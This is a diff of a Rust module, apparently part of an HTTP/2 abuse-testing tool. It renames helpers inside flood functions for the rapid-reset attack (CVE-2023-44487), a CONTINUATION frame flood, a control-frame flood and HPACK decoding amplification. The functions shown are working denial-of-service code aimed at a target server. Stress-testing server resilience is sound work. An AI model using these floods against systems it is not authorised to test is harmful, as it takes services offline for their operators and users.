@@ -15,7 +15,7 @@ use crate::scenario::abuse::{
         dial,
         frames::{
             CONTINUATION, DATA, END_HEADERS, END_STREAM, HEADERS, PING, PREFACE, SETTINGS,
-            WINDOW_UPDATE, literal_header, put_frame, put_reset_request, request_header,
+            WINDOW_UPDATE, header_block_for_put, literal_header, put_frame, put_request_and_reset,
         },
     },
 };
@@ -44,10 +44,10 @@ type PutBatch = fn(&mut BytesMut, u32);
 /// CVE-2023-44487 (rapid reset): requests that the client cancels immediately.
 pub async fn send_resets(target: Target) -> anyhow::Result<usize> {
     flood(&target, |buffer, batch| {
-        let header = request_header();
+        let header = header_block_for_put();
         for number in 0..BATCH_FRAMES {
             // Streams that a client opens have odd numbers.
-            put_reset_request(buffer, 2 * (batch * BATCH_FRAMES + number) + 1, &header);
+            put_request_and_reset(buffer, 2 * (batch * BATCH_FRAMES + number) + 1, &header);
         }
     })
     .await
@@ -57,7 +57,7 @@ pub async fn send_resets(target: Target) -> anyhow::Result<usize> {
 pub async fn send_continuations(target: Target) -> anyhow::Result<usize> {
     flood(&target, |buffer, batch| {
         if batch == 0 {
-            put_frame(buffer, HEADERS, 0, 1, &request_header());
+            put_frame(buffer, HEADERS, 0, 1, &header_block_for_put());
         }
         let field = literal_header(b"name", &[b'a'; 4000]);
         for _ in 0..BATCH_FRAMES {
@@ -71,7 +71,7 @@ pub async fn send_continuations(target: Target) -> anyhow::Result<usize> {
 pub async fn send_control(target: Target) -> anyhow::Result<usize> {
     flood(&target, |buffer, batch| {
         if batch == 0 {
-            put_frame(buffer, HEADERS, END_HEADERS, 1, &request_header());
+            put_frame(buffer, HEADERS, END_HEADERS, 1, &header_block_for_put());
         }
         for _ in 0..BATCH_FRAMES {
             match batch % 4 {
@@ -88,7 +88,7 @@ pub async fn send_control(target: Target) -> anyhow::Result<usize> {
 /// Requests whose headers are much longer after HPACK decoding than on the wire.
 pub async fn send_fields(target: Target) -> anyhow::Result<usize> {
     flood(&target, |buffer, batch| {
-        let header = [&request_header()[..], &[INDEXED_FIELD; FIELDS]].concat();
+        let header = [&header_block_for_put()[..], &[INDEXED_FIELD; FIELDS]].concat();
         for number in 0..BATCH_FRAMES {
             let stream = 2 * (batch * BATCH_FRAMES + number) + 1;
             put_frame(buffer, HEADERS, END_HEADERS | END_STREAM, stream, &header);
